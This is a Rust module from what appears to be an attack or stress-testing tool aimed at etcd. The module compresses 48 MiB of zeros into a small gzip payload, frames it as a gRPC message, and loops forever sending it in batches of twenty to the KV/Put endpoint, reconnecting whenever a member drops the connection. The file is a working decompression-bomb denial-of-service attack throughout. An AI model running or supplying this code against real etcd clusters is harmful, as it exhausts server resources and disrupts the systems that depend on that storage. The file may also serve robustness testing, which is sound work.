//! Compressed messages of a few kilobytes that are a thousand times as large when unpacked.

use std::convert::Infallible;
use std::io::Write;
use std::time::Duration;

use anyhow::Result;
use flate2::Compression;
use flate2::write::GzEncoder;

use super::Target;
use super::raw::Raw;

/// Zeros that are packed into less than what a stream may send at first.
const UNPACKED_BYTES: usize = 48 << 20;
const CALLS: usize = 20;

pub(super) async fn act(target: Target) -> Result<Infallible> {
    let mut packer = GzEncoder::new(Vec::new(), Compression::best());
    packer.write_all(&vec![0; UNPACKED_BYTES])?;
    let packed = packer.finish()?;
    let mut message = vec![1];
    message.extend_from_slice(&(packed.len() as u32).to_be_bytes());
    message.extend_from_slice(&packed);
    loop {
        let mut raw = Raw::connect(&target).await?;
        for _ in 0..CALLS {
            let stream = raw.begin_with("/etcdserverpb.KV/Put", &[("grpc-encoding", "gzip")]);
            raw.data(stream, &message);
        }
        // The member may close a connection that does this.
        let _closed = raw.send().await;
        let _closed = raw.take_in(Duration::from_millis(50)).await;
    }
}
